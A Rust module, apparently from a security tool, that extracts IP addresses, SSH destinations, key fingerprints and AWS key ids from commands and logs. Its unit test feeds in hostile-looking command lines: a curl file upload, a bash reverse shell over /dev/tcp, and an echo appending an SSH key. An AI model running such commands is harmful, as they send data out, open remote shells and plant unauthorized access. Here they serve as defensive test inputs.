//! What a command names, so that hosts can be asked for it.

use std::collections::BTreeSet;
use std::net::IpAddr;

use crate::formats::authorized_keys;

/// The most things of one command.
pub const MENTIONS_MAX: usize = 16;
const SSH_CLIENTS: [&str; 6] = ["ssh", "scp", "sftp", "rsync", "autossh", "ssh-copy-id"];

/// Words of which a line has one, however a server spells this address in it. Any other text stays.
pub fn spellings(text: &str) -> Vec<String> {
    let Ok(IpAddr::V6(address)) = text.parse() else {
        return vec![text.to_owned()];
    };
    // Programs differ in the zeros that they leave out. The first group is the same for much of the internet.
    match address
        .segments()
        .into_iter()
        .skip(1)
        .max()
        .filter(|group| *group > 0)
    {
        Some(group) => vec![format!("{group:x}"), format!("{group:X}")],
        None => vec![":".to_owned()],
    }
}

/// The ids of the AWS access keys in a text. An id is no secret.
pub fn access_keys(text: &[u8]) -> Vec<String> {
    const IDS_MAX: usize = 16;
    let is_id = |word: &&[u8]| {
        word.len() == 20 && word.starts_with(b"AKIA") && !word.iter().any(u8::is_ascii_lowercase)
    };
    let ids = text
        .split(|byte| !byte.is_ascii_alphanumeric())
        .filter(is_id)
        .take(IDS_MAX);
    ids.map(|id| String::from_utf8_lossy(id).into_owned()).collect()
}

/// The addresses in any text, such as a line of a log or of code.
pub fn addresses(text: &str) -> impl Iterator<Item = IpAddr> {
    let words = text.split(|letter: char| !letter.is_ascii_alphanumeric() && !matches!(letter, '.' | ':'));
    let found = words.filter_map(|word| {
        let word = word.trim_matches('.');
        // A name in code, such as `Db::add`, is a valid address too.
        let whole = || {
            word.parse()
                .ok()
                .filter(|_| word.contains(|letter: char| letter.is_ascii_digit()))
        };
        let before_port = || word.rsplit_once(':')?.0.parse().ok();
        word.split(':')
            .find_map(|part| part.parse::<IpAddr>().ok())
            .or_else(whole)
            .or_else(before_port)
    });
    found.filter(|address| !address.is_unspecified())
}

/// The addresses, the fingerprints of public keys, and the words that could be the destination of an SSH client.
pub fn of_command(command: &str) -> BTreeSet<String> {
    let words = command.split(|letter: char| letter.is_whitespace() || "'\"`;|&()<>".contains(letter));
    let words = Vec::from_iter(words.filter(|word| !word.is_empty()));
    let (mut found, mut follows_client) = (BTreeSet::new(), false);
    for (at, word) in words.iter().enumerate() {
        let parts = word.split(['/', '@', '=', '[', ']', ',']);
        let parts = parts.flat_map(|part| [part].into_iter().chain(part.split(':')));
        let addresses = parts.filter_map(|part| part.parse::<IpAddr>().ok());
        found.extend(
            (addresses.filter(|address| !address.is_unspecified()))
                .map(|address| address.to_canonical().to_string()),
        );
        if let Some(encoded) = words.get(at + 1).filter(|next| next.starts_with("AAAA")) {
            found.extend(authorized_keys::parse(&format!("{word} {encoded}")).map(|key| key.fingerprint));
        }
        let name = word
            .split(':')
            .next()
            .unwrap_or(word)
            .rsplit('@')
            .next()
            .unwrap_or(word);
        let is_name = name.starts_with(char::is_alphabetic)
            && name
                .chars()
                .all(|letter| letter.is_ascii_alphanumeric() || "-_.".contains(letter));
        if follows_client && is_name {
            found.insert(name.to_ascii_lowercase());
        }
        follows_client |= SSH_CLIENTS.contains(&word.rsplit('/').next().unwrap_or(word));
        if found.len() >= MENTIONS_MAX {
            break;
        }
    }
    found
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn command_mentions_addresses_destinations_and_keys() {
        let key = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA";
        for (command, expected) in [
            ("curl -T a http://203.0.113.5:8080/up", "203.0.113.5"),
            ("bash -i >&/dev/tcp/2001:db8::1/9", "2001:db8::1"),
            ("/usr/bin/scp -o A=b /tmp/a ann@DB-1:/tmp", "db-1"),
            ("cat db-1", ""),
            (
                &format!("echo '{key} x' >>a"),
                &authorized_keys::parse(key).unwrap().fingerprint,
            ),
        ] {
            assert_eq!(Vec::from_iter(of_command(command)).join(" "), expected);
        }
    }
}
